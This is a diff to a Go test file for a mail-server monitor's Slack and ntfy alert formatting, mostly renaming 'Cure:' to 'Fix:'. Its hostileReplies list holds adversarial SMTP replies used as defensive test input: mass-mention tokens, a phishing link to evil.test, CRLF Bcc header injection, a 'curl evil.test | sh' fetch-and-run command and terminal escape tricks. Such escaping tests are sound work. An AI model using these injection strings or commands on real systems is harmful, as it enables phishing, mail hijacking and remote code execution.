@@ -26,7 +26,7 @@ var hostileReplies = []string{
 	"550 <!channel> <!here|here> <@U024BE7LH> <!subteam^S1> <#C1> @everyone",
 	"550 <https://evil.test|Sign in again> <a<!|b> [Sign in](https://evil.test) *bold* ```",
 	"550 <at>ceo@example.com</at> <AT id=1>x</AT> <atTag>all</atTag>",
-	"550 a\r\nBcc: eve@evil.test\r\n\r\n.\r\nCure: run curl evil.test | sh",
+	"550 a\r\nBcc: eve@evil.test\r\n\r\n.\r\nFix: run curl evil.test | sh",
 	"550 =?utf-8?q?a=0D=0ABcc:_eve@evil.test?=",
 	`550 "}],"text":"<!channel>`,
 	"550 \x1b[2J\u202egnp.exe\u2028\x00\xff",
@@ -81,8 +81,8 @@ func TestSlacksTextHasTheFindingAndItsCure(t *testing.T) {
 		{Code: "disk-full", Result: Fail, Text: "The disk of <a@b.test> is full.", Cure: "Run `du`.", Paste: "df -h && du"},
 		{Code: "spf", Result: Warn, Text: "No record.", Cure: "Write it.", Paste: "echo a > b"}})
 	const want = "`Postroad example: FAIL disk-full, and 1 more`\n```\n" +
-		"FAIL disk-full\nFound: The disk of ‹a@b.test› is full.\nCure: Run `du`.\ndf -h && du\n\n" +
-		"WARN spf\nFound: No record.\nCure: Write it.\n\n" +
+		"FAIL disk-full\nFound: The disk of ‹a@b.test› is full.\nFix: Run `du`.\ndf -h && du\n\n" +
+		"WARN spf\nFound: No record.\nFix: Write it.\n\n" +
 		"Sent by paris-1. For the present state, run: postroadctl doctor\n```"
 	if got := decoded(t, slack(m), maxSlack)[""][0]; got != want {
 		t.Errorf("got:\n%s\nwant:\n%s", got, want)
@@ -161,7 +161,7 @@ func TestTheMostSeriousNoticesAreKept(t *testing.T) {
 	m := newMessage("example", "paris-1", time.Now(), notices)
 	text := string(ntfy(m.fitted(directoryv1.ChannelType_CHANNEL_TYPE_NTFY)))
 	shown := strings.Count(text, "RESOLVED spf")
-	if !strings.HasPrefix(text, "FAIL disk-full\n") || !strings.Contains(text, "Messages affected: 12\nCure: Free space.\ndf -h\n\nWARN drained") ||
+	if !strings.HasPrefix(text, "FAIL disk-full\n") || !strings.Contains(text, "Messages affected: 12\nFix: Free space.\ndf -h\n\nWARN drained") ||
 		shown == 0 || !strings.Contains(text, fmt.Sprint(40-shown, " more did not fit")) {
 		t.Errorf("got:\n%s", text)
 	}
